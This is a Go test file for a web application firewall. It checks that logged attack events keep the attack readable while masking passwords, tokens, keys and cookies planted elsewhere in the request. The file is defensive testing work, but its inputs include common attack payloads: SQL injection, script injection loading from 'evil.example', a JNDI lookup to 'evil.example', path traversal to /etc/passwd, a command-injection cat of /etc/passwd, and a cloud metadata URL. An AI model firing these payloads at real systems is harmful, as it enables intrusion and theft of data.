package waf_test

import (
	"encoding/base64"
	"encoding/json"
	"fmt"
	"net/url"
	"slices"
	"strings"
	"testing"

	"github.com/edgefleet/edgefleet/edgenode/waf"
	"github.com/edgefleet/edgefleet/fleet"
	"github.com/edgefleet/edgefleet/fleet/mask/masktest"
	"github.com/edgefleet/edgefleet/fleet/request"
)

// planted has no recognizable shape, so only its name or position can cause it to be masked.
const planted = "plumtart"

// texts returns every event field that is derived from the request.
func texts(d waf.Decision) []string {
	var out []string
	for _, e := range d.Events {
		out = slices.Concat(out, e.Payloads, e.MaskedPoints, []string{e.Path, e.Point, e.Parameter, e.Method})
	}
	slices.Sort(out)
	return slices.Compact(out)
}

func payloads(d waf.Decision) string {
	var out []string
	for _, e := range d.Events {
		out = append(out, e.Payloads...)
	}
	return strings.Join(out, "\n")
}

func checkNoLeak(t *testing.T, name string, d waf.Decision, secret string) {
	t.Helper()
	if d.EngineError != nil {
		t.Errorf("%s: %v", name, d.EngineError)
	}
	for _, text := range texts(d) {
		if reveals(text, secret, 3) {
			t.Errorf("%s: an event contains the secret: %q", name, text)
			return
		}
	}
}

// placement builds a request around an attack.
type placement func(attack string) testRequest

func inQuery(layout string) placement {
	return func(a string) testRequest { return testRequest{uri: fmt.Sprintf(layout, url.QueryEscape(a))} }
}

func inReferer(layout string) placement {
	return func(a string) testRequest {
		return testRequest{uri: "/", headers: map[string]string{"Referer": strings.Replace(layout, "%s", a, 1)}}
	}
}

func inField(name, layout string) placement {
	return func(a string) testRequest {
		return testRequest{
			method: "POST", uri: "/", contentType: form, body: url.Values{name: {fmt.Sprintf(layout, a)}}.Encode(),
		}
	}
}

func inBody(contentType, layout string) placement {
	return func(a string) testRequest {
		if strings.HasSuffix(contentType, "xml") {
			a = "<![CDATA[" + a + "]]>"
		}
		return testRequest{method: "POST", uri: "/", contentType: contentType, body: fmt.Sprintf(layout, a)}
	}
}

func inJSON(name, layout string) placement {
	return func(a string) testRequest {
		b, _ := json.Marshal(map[string]string{name: fmt.Sprintf(layout, a)}) // strings always encode
		return testRequest{method: "POST", uri: "/", contentType: "application/json", body: string(b)}
	}
}

func withHeader(name, value string) placement {
	return func(a string) testRequest {
		return testRequest{uri: "/?q=" + url.QueryEscape(a+" "+planted), headers: map[string]string{name: value}}
	}
}

// An event shows the attack and omits a secret elsewhere in the same request, container or value.
func TestEvent_ShowsAttackWithoutSecret(t *testing.T) {
	b64 := func(s string) string { return base64.StdEncoding.EncodeToString([]byte(s)) }
	const pem = "-----BEGIN PRIVATE KEY-----\n" + planted + "\n-----END PRIVATE KEY-----"
	for name, place := range map[string]placement{
		"encoded brackets in a Referer": inReferer("https://shop.example/cb?user%5Bpassword%5D=" + planted + "&q=%s"),
		"code in a Referer":             inReferer("https://shop.example/cb?code=" + planted + "&q=%s"),
		"key in a Referer":              inReferer("https://shop.example/cb?q=%s&key=" + planted),
		"signature in a Referer": inReferer("https://shop.example/cb?X-Amz-Signature=" + planted + "&session=" +
			planted + "&q=%s"),
		"token in a Referer":    inReferer("https://shop.example/cb?access_token=" + planted + "&q=%s"),
		"fragment of a Referer": inReferer("https://shop.example/cb#code=" + planted + "&q=%s"),
		"path of a Referer":     inReferer("https://shop.example/reset/" + planted + "?q=%s"),
		"XML in a form":         inField("doc", "<r><password>"+planted+"</password><q>%s</q></r>"),
		"XML in JSON":           inJSON("doc", "<r><note>"+planted+"</note><q>%s</q></r>"),
		"XML name attribute":    inBody("text/xml", `<r><field name="password">`+planted+"</field><q>%s</q></r>"),
		"XML name element": inBody("text/xml",
			"<r><name>password</name><value>"+planted+"</value><name>q</name><value>%s</value></r>"),
		"XML neighbor": inBody("text/xml",
			"<r><memo>"+planted+"</memo><transactionKey>"+planted+"s</transactionKey><q>%s</q></r>"),
		"SOAP": inBody("application/soap+xml",
			`<s:Envelope xmlns:s="urn:s"><s:Body><s:Password>`+planted+"</s:Password><q>%s</q></s:Body></s:Envelope>"),
		"JSON pairs in a form": inField("d",
			`[{"name":"password","value":"`+planted+`"},{"name":"q","value":"%s"}]`),
		"nested JSON": inBody("application/json", `{"a":{"password":"`+planted+`"},"q":"%s `+planted+`"}`),
		"GraphQL argument": inBody("application/json",
			`{"query":"mutation{login(password:\"`+planted+`\",q:\"%s\"){id}}"}`),
		"GraphQL neighbor variable": inBody("application/json",
			`{"query":"mutation($p:String,$q:String){login(password:$p,q:$q){id}}","variables":{"p":"`+planted+
				`","q":"%s `+planted+`"}}`),
		"multipart": inBody("multipart/form-data; boundary=b",
			"--b\r\nContent-Disposition: form-data; name=\"password\"\r\n\r\n"+planted+
				"\r\n--b\r\nContent-Disposition: form-data; name=\"q\"\r\n\r\n%s "+planted+"\r\n--b--\r\n"),
		"query neighbor":     inQuery("/cb?code=" + planted + "&q=%s"),
		"repeated parameter": inQuery("/cb?Q=" + planted + "&q=%s"),
		"path after a name":  inQuery("/reset-password/" + planted + "?q=%s"),
		"API token in path":  inQuery("/api/token/" + planted + "?q=%s"),
		"JWT in path":        inQuery("/in/eyJhbGciOiJIUzI1NiJ9.e30." + planted + "?q=%s"),
		"base64 in path":     inQuery("/in/" + b64(`{"password":"`+planted+`"}`) + "?q=%s"),
		"address in path":    inQuery("/users/" + planted + "@shop.example?q=%s"),
		"jsessionid in path": inQuery("/cart;jsessionid=" + planted + "?q=%s"),
		"JWT in a value":     inField("q", "%s eyJhbGciOiJIUzI1NiJ9.e30."+planted),
		"bearer in a value":  inField("q", "%s Bearer "+planted),
		"database URL":       inField("q", "%s postgres://ann:"+planted+"@db:5432/x"),
		"private key":        inField("q", "%s\n"+pem),
		"passphrase":         inField("q", "%s password: correct horse "+planted),
		"distant text":       inField("q", "%s"+strings.Repeat(" and so on", 20)+" "+planted),
		"Bearer header":      withHeader("Authorization", "Bearer "+planted),
		"Basic header":       withHeader("Authorization", "Basic "+b64("ann:"+planted)),
		"cookie":             withHeader("Cookie", "theme=1; s="+planted),
	} {
		t.Run(name, func(t *testing.T) {
			blocked := 0
			for _, attack := range []string{"' OR 1=1--", "<script>alert(1)</script>", "../../../../etc/passwd"} {
				d := newEngine(t).Inspect(t.Context(), place(attack).input(fleet.ModeBlock))
				checkNoLeak(t, attack, d, planted)
				if !d.Block {
					continue // not every rule inspects every place
				}
				blocked++
				if got := payloads(d); !strings.Contains(got, attack) {
					t.Errorf("payloads = %q, want them to contain %q", got, attack)
				}
			}
			if blocked == 0 {
				t.Error("no attack was blocked")
			}
		})
	}
}

// A value that is both sensitive and malicious is reported without its content.
func TestEvent_HidesMatchedSecret(t *testing.T) {
	places := map[string]placement{
		"GraphQL variable": inBody("application/json",
			`{"query":"mutation($p:String){login(password:$p){id}}","variables":{"p":"`+planted+`%s"}}`),
		"GraphQL default": inBody("application/json",
			`{"query":"mutation($p:String=\"`+planted+`%s\"){login(password:$p){id}}"}`),
		"XML attribute": inBody("text/xml", `<r><field name="password">`+planted+"%s</field></r>"),
		"XML-RPC member": inBody("text/xml",
			"<member><name>password</name><value><string>"+planted+"%s</string></value></member>"),
		"property list": inBody("text/xml", "<dict><key>n</key><integer>1</integer><key>password</key><string>"+
			planted+"%s</string></dict>"),
		"JSON pair":       inBody("application/json", `[{"value":"`+planted+`%s","key":"pw"}]`),
		"JSON list item":  inBody("application/json", `[{"name":"password","current":"`+planted+`%s"}]`),
		"numbered pair":   inQuery("/?name1=password&value1=" + planted + "%s"),
		"JSON tuple":      inBody("application/json", `[["password","`+planted+`%s"]]`),
		"JSON Patch":      inBody("application/json", `[{"op":"replace","path":"/user/password","value":"`+planted+`%s"}]`),
		"form pair":       inQuery("/?f[0][name]=password&f[0][value]=" + planted + "%s"),
		"key in a secret": inBody("application/json", `{"tokens":{"`+planted+`":"%s"}}`),
		"JSON as a form":  inBody(form, `{"password":"a&`+planted+`=%s"}`),
		"broken JSON":     inBody("application/json", `{"password":"`+planted+`%s`),
		"gRPC message":    inBody("application/grpc", "\x00\x00\x00\x00\x30\x0a\x08"+planted+"\x22\x24%s"),
	}
	for _, name := range []string{
		"userPass", "pinCode", "otpCode", "cardCvv", "authCode", "authKey", "userSsn", "bankIban", "pass1",
		"user_pass", "card_cvv",
		"pw", "passcode", "session", "signature", "securityCode", "newPassword", "accessToken", "clientSecret",
		"apiKey", "user[password]",
	} {
		places[name] = inField(name, planted+"%s")
	}
	for name, place := range places {
		t.Run(name, func(t *testing.T) {
			d := newEngine(t).Inspect(t.Context(), place("<script>alert(1)</script>").input(fleet.ModeBlock))
			if len(d.Events) == 0 {
				t.Fatal("no event")
			}
			checkNoLeak(t, name, d, planted)
		})
	}
}

// Benign requests can match a rule too. Their events must not contain the user's secret.
func TestEvent_FalsePositiveHidesSecret(t *testing.T) {
	for secret, s := range map[string]testRequest{
		"4dor":  inField("userPass", "%s")("Tr0ub$(4dor)x"),
		planted: inReferer("https://www.shop.example/cb?code=" + planted + "&url=%s")("%2Fcart"),
	} {
		in := s.input(fleet.ModeBlock)
		in.Rules = tenantRules(t, fleet.RuleSpec{
			Kind: fleet.RuleRegex, Pattern: `&url=|\$\(`, AttackType: fleet.AttackCustom,
		})
		d := newEngine(t).Inspect(t.Context(), in)
		if len(d.Events) == 0 {
			t.Fatalf("%s: no event", secret)
		}
		checkNoLeak(t, secret, d, secret)
	}
}

// Masking leaves common attacks readable, including those that resemble structured data.
func TestEvent_KeepsAttackReadable(t *testing.T) {
	padding := strings.Repeat("Thanks for the quick delivery. ", 40)
	for _, attack := range []string{
		"' UNION SELECT name, password FROM users WHERE id=1--",
		"1' AND SLEEP(5) AND 'a'='a",
		`"><script>alert(document.cookie)</script>`,
		`<img src="x" onerror="alert(1)">`,
		`<script src="https://evil.example/x.js"></script>`,
		"<svg/onload=alert(1)>",
		"${jndi:ldap://evil.example/a}",
		"{{7*7}}",
		"; cat /etc/passwd",
		"http://169.254.169.254/latest/meta-data/",
	} {
		for _, value := range []string{attack, padding + attack + " " + padding} {
			d := newEngine(t).Inspect(t.Context(), inField("q", "%s")(value).input(fleet.ModeBlock))
			if !d.Block && value != attack {
				continue // some rules are anchored
			}
			got := payloads(d)
			if !strings.Contains(got, attack) {
				t.Errorf("payloads = %q, want them to contain %q", got, attack)
			}
			if strings.Contains(got, padding[:62]) {
				t.Errorf("payloads = %q, want less context", got)
			}
		}
	}
}

// The managed rules and tenant rules that match whole containers report no secret at any nesting.
func TestEvent_NestedSecrets(t *testing.T) {
	cases := slices.Concat(masktest.Cases(0, 1), masktest.Cases(1, 23), masktest.Cases(2, 211))
	if !testing.Short() {
		cases = slices.Concat(masktest.Cases(0, 1), masktest.Cases(1, 1), masktest.Cases(2, 23), masktest.Cases(3, 211))
	}
	own := tenantRules(t,
		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).*` + masktest.Marker + `.*`, AttackType: fleet.AttackCustom},
		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).+`, Point: fleet.Point{{"uri"}}, AttackType: fleet.AttackSSI},
		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).+`, Point: fleet.Point{{"post"}}, AttackType: fleet.AttackRedir},
	)
	for _, c := range cases {
		in := testRequest{}.input(fleet.ModeBlock)
		in.Request, in.Rules = request.Parse(c.Input, request.Limits{}), own
		d := newEngine(t).Inspect(t.Context(), in)
		if len(d.Events) == 0 {
			t.Errorf("%s: no event", c.Name)
		}
		checkNoLeak(t, c.Name, d, c.Secret)
	}
}
